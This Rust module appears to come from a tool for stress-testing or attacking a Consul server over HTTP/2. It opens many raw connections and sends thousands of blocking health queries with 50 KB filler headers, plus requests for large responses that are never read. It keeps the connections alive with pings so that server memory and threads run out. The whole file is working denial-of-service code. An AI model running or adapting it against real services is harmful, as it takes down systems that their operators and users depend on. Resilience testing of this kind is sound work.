//! Attacks over HTTP/2 that send requests and never read the responses.

use std::io::{self, ErrorKind, Read, Write};
use std::net::TcpStream;
use std::sync::atomic::{AtomicU64, Ordering};
use std::time::Duration;

use anyhow::{Context, Result};

use super::AttackTarget;
use crate::http::Request;
use crate::raw_connection::{ACKNOWLEDGED, PREFACE, SETTINGS, frame, header_frames};

const PING: u8 = 6;

/// Number of connections with blocking queries, and of queries per connection.
const CONNECTIONS: u8 = 20;
const QUERIES: u32 = 1000;
/// Header bytes per request; below the usual server limit.
const FILLER_BYTES: usize = 50_000;
/// Number of responses that are never read.
const UNREAD: u32 = 250;
/// Ping interval, which bounds how long a client takes to notice a closed connection.
const BETWEEN_PINGS: Duration = Duration::from_millis(200);

/// Checks that the server supports HTTP/2 on its plaintext port.
pub(super) fn check_supported(target: &AttackTarget) -> Result<()> {
    Http2Connection::open(target, 0).map(drop).context("the server does not support HTTP/2 on its plaintext port")
}

/// Sends blocking queries with large headers that the server may retain while they wait.
pub(super) fn blocking_queries(target: &AttackTarget) -> Result<u64> {
    let now = Request::new("GET", "/v1/health/service/none").send(target.http)?;
    let index = now.header("x-consul-index").context("response has no index")?;
    let path = format!("/v1/health/service/none?index={index}&wait=60s");
    attack(target, CONNECTIONS, QUERIES, FILLER_BYTES, |_| path.clone())
}

/// Requests large responses that cannot be shared between requests.
pub(super) fn unread(target: &AttackTarget) -> Result<u64> {
    attack(target, 1, UNREAD, 0, |iteration| format!("/v1/health/service/large?filter=Service.Port!={iteration}"))
}

/// Opens connections with `requests` requests each, and replaces every connection that the server closes.
fn attack(
    target: &AttackTarget,
    connections: u8,
    requests: u32,
    filler: usize,
    path: impl Fn(u32) -> String + Sync,
) -> Result<u64> {
    let sent = AtomicU64::new(0);
    target.run_clients(connections, |client, _| {
        let mut connection = Http2Connection::open(target, client)?;
        for iteration in 0..requests {
            connection.send_request(2 * iteration + 1, &path(iteration), filler)?;
            sent.fetch_add(1, Ordering::Relaxed);
        }
        connection.stay(target)
    });
    Ok(sent.into_inner())
}

/// One connection.
struct Http2Connection {
    stream: TcpStream,
}

impl Http2Connection {
    fn open(target: &AttackTarget, client: u8) -> io::Result<Self> {
        let mut stream = target.connect(client, target.http)?;
        stream.write_all(PREFACE)?;
        stream.write_all(&frame(SETTINGS, 0, 0, &[]))?;
        let mut head = [0; 9];
        stream.read_exact(&mut head)?;
        if head[3] != SETTINGS {
            return Err(ErrorKind::InvalidData.into());
        }
        let mut settings = vec![0; usize::from(u16::from_be_bytes([head[1], head[2]]))];
        stream.read_exact(&mut settings)?;
        stream.write_all(&frame(SETTINGS, ACKNOWLEDGED, 0, &[]))?;
        Ok(Self { stream })
    }

    fn send_request(&mut self, stream: u32, path: &str, filler: usize) -> io::Result<()> {
        let mut request = Request::new("GET", path);
        if filler > 0 {
            request = request.header("x-filler", &"x".repeat(filler));
        }
        self.stream.write_all(&header_frames(stream, &request, true))
    }

    /// Keeps the connection open until the attack ends. Fails if the server closes it.
    fn stay(&mut self, target: &AttackTarget) -> io::Result<()> {
        while let Some(left) = target.time_left() {
            std::thread::sleep(left.min(BETWEEN_PINGS));
            self.stream.write_all(&frame(PING, 0, 0, &[0; 8]))?;
        }
        Ok(())
    }
}
